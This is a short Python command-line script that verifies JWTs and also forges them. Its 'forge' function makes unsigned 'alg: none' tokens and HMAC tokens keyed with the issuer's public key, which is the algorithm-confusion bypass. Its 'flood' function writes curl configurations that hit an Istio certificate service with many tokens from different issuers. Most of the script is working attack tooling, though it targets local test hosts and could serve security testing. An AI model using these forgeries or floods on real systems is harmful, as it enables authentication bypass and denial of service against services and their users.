"""Forges and verifies tokens with PyJWT. The first argument names a function, and the others are its arguments."""
import base64
import hashlib
import hmac
import json
import pathlib
import sys
import urllib.request

import jwt
from cryptography.hazmat.primitives import serialization


def key_client(issuer):
    with urllib.request.urlopen(issuer + "/.well-known/openid-configuration") as response:
        discovery = json.load(response)
    assert discovery["issuer"] == issuer
    return jwt.PyJWKClient(discovery["jwks_uri"])


def verify(issuer, audience, token):
    """Prints the subject."""
    key = key_client(issuer).get_signing_key_from_jwt(token)
    print(jwt.decode(token, key, audience=audience, issuer=issuer)["sub"])


def key_id(token):
    print(jwt.get_unverified_header(token)["kid"])


def encoded(data):
    return base64.urlsafe_b64encode(data).rstrip(b"=").decode()


def forge(issuer, algorithm, token):
    """Prints the token without a signature, or with an HMAC by the issuer's public key."""
    key = key_client(issuer).get_signing_key_from_jwt(token)
    secret = key.key.public_bytes(serialization.Encoding.PEM, serialization.PublicFormat.SubjectPublicKeyInfo)
    signed = encoded(json.dumps({"alg": algorithm, "kid": key.key_id}).encode()) + "." + token.split(".")[1]
    print(signed + "." + ("" if algorithm == "none" else encoded(hmac.digest(secret, signed.encode(), hashlib.sha256))))


def flood(csr_file, count):
    """Prints curl's configuration for calls of the CA, each with a token of another issuer on port 9999."""
    csr = pathlib.Path(csr_file).read_bytes()
    message = bytes([0x0A, len(csr) & 0x7F | 0x80, len(csr) >> 7]) + csr
    pathlib.Path("request").write_bytes(b"\0" + len(message).to_bytes(4) + message)
    for number in range(int(count)):
        claims = {"iss": f"http://127.0.0.1:9999/{number}", "aud": "shop.test", "sub": "a", "exp": 2**32}
        token = jwt.encode(claims, "a" * 32, headers={"jku": claims["iss"]})
        print('url = "https://127.0.0.1:15012/istio.v1.auth.IstioCertificateService/CreateCertificate"')
        print(f'header = "authorization: Bearer {token}"\nheader = "content-type: application/grpc"')
        print('data-binary = "@request"\ninsecure\nhttp2\ninclude' + ("\nnext" if number + 1 < int(count) else ""))


globals()[sys.argv[1]](*sys.argv[2:])
